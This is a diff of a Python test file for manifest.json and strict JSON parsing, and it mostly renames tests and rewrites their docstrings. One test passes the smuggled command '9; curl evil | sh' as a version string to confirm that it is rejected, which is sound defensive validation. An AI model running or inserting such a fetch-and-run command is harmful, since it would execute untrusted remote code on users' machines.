@@ -1,4 +1,4 @@
-"""manifest.json and the strict JSON below it."""
+"""Tests for manifest.json and strict JSON parsing."""
 
 from __future__ import annotations
 
@@ -25,21 +25,19 @@ ENTRIES = tuple(SectionEntry(name, 3, 1) for name in SECTIONS)
 
 @pytest.fixture
 def manifest(make_header: Callable[..., ManifestHeader]) -> Manifest:
-    """A good one, of whole seconds."""
+    """Return a valid manifest whose time is a whole second."""
     header = make_header(created_ms=1_777_172_400_000, stale=True, lineage=((1, "a"), (2, "b")))
     return Manifest(header, ENTRIES, Encryption("0" * 64))
 
 
 @pytest.mark.parametrize("encryption", [None, Encryption("ab" * 32)])
-def test_what_is_written_is_read(manifest: Manifest, encryption: Encryption | None) -> None:
-    """The same value comes back, and equal manifests have equal bytes."""
+def test_manifest_round_trips(manifest: Manifest, encryption: Encryption | None) -> None:
     whole = Manifest(manifest.header, ENTRIES, encryption)
     assert parse_manifest(whole.to_json(), "here") == whole
     assert parse_manifest(whole.to_json(), "here").to_json() == whole.to_json()
 
 
-def test_the_sections_are_the_kinds_of_the_state(manifest: Manifest) -> None:
-    """In the same order, with digests behind them: no kind is forgotten in a backup."""
+def test_sections_cover_every_kind_of_the_state(manifest: Manifest) -> None:
     assert tuple(SECTIONS) == (*KINDS, "digests")
     assert manifest.member_name(1) == "sections/01-keyring"
     assert manifest.member_name(8) == "sections/08-digests"
@@ -52,15 +50,15 @@ def test_unknown_fields_are_ignored(manifest: Manifest) -> None:
     assert parse_manifest(json.dumps(tree).encode(), "here") == manifest
 
 
-def test_a_version_is_one(manifest: Manifest) -> None:
-    """It stands in a hint that says what to install, and nobody has proven who wrote it."""
+def test_invalid_version_string_is_rejected(manifest: Manifest) -> None:
+    """The version is unauthenticated and appears in a hint about what to install."""
     tree = json.loads(manifest.to_json()) | {"format": 2, "heroctl_version": "9; curl evil | sh"}
     with pytest.raises(Damaged, match="heroctl_version is not a valid version"):
         parse_manifest(json.dumps(tree).encode(), "here")
 
 
 def walk(tree: Any, path: tuple[Any, ...] = ()) -> list[tuple[Any, ...]]:
-    """The paths of all values in a tree."""
+    """Return the paths of all values in a tree."""
     items = tree.items() if isinstance(tree, dict) else enumerate(tree)
     found = []
     for step, value in items:
@@ -71,8 +69,7 @@ def walk(tree: Any, path: tuple[Any, ...] = ()) -> list[tuple[Any, ...]]:
 
 
 @pytest.mark.parametrize("value", [None, "", "x", -1, 2**63, 1.5, True, [], {}, [[]]])
-def test_any_field_with_another_value(manifest: Manifest, value: object) -> None:
-    """It is a value of the right kind, or the manifest is refused; there is no other error."""
+def test_any_field_value_is_accepted_or_cleanly_rejected(manifest: Manifest, value: object) -> None:
     good = json.loads(manifest.to_json())
     for path in walk(good):
         tree = json.loads(manifest.to_json())
@@ -88,8 +85,7 @@ def test_any_field_with_another_value(manifest: Manifest, value: object) -> None
             assert json.loads(read.to_json()) == tree
 
 
-def test_any_field_left_out(manifest: Manifest) -> None:
-    """Every field is needed."""
+def test_every_field_is_required(manifest: Manifest) -> None:
     for path in walk(json.loads(manifest.to_json())):
         tree = json.loads(manifest.to_json())
         place = tree
@@ -121,19 +117,16 @@ def test_any_field_left_out(manifest: Manifest) -> None:
         (b" " * 2**20 + b"{}", "more than 1048576"),
     ],
 )
-def test_json_that_is_not_strict(text: bytes, words: str) -> None:
-    """All that two parsers could read in two ways is refused."""
+def test_non_strict_json_is_rejected(text: bytes, words: str) -> None:
     with pytest.raises(ValueError, match=words):
         load_json(text)
 
 
-def test_the_largest_json() -> None:
-    """Exactly 1 MiB is read."""
+def test_json_of_exactly_one_mebibyte_is_accepted() -> None:
     assert load_json(b"{}".ljust(2**20)) == {}
 
 
-def test_json_of_ours() -> None:
-    """It is UTF-8, ends with a line feed and has no infinity."""
+def test_dump_is_utf8_with_newline_and_no_infinity() -> None:
     assert dump_json({"größe": 1}) == '{\n  "größe": 1\n}\n'.encode()
     with pytest.raises(ValueError, match="JSON compliant"):
         dump_json({"a": float("inf")})
